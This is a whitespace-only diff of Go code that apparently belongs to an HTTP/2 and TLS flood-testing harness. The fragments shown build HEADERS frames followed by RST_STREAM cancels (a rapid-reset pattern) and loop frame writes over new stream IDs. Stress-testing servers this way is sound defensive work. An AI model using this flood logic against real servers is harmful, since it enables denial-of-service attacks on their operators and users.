@@ -46,6 +46,7 @@ func floods() []attack {
 func repeatHello(addr func(*node) string) attempt {
 	near, far := net.Pipe()
 	defer far.Close()
+
 	go tls.Client(near, &tls.Config{ServerName: "localhost"}).Handshake()
 	hello := make([]byte, 16<<10)
 	n, _ := far.Read(hello)
@@ -70,6 +71,7 @@ func floodFrames(next func(stream uint32) []byte) attempt {
 		if err != nil {
 			return err
 		}
+
 		context.AfterFunc(ctx, func() { conn.Close() })
 		go io.Copy(io.Discard, conn)
 		for b, stream := []byte(preface), uint32(1); err == nil; stream += 2 {
@@ -94,6 +96,7 @@ func resetCall() func(stream uint32) []byte {
 	} {
 		hpack.NewEncoder(&block).WriteField(hpack.HeaderField{Name: h[0], Value: h[1], Sensitive: true})
 	}
+
 	return func(stream uint32) []byte {
 		const headers, endHeaders, reset, cancel = 1, 4, 3, 8
 		b := binary.BigEndian.AppendUint32(append(make([]byte, 2, 128), byte(block.Len()), headers, endHeaders), stream)
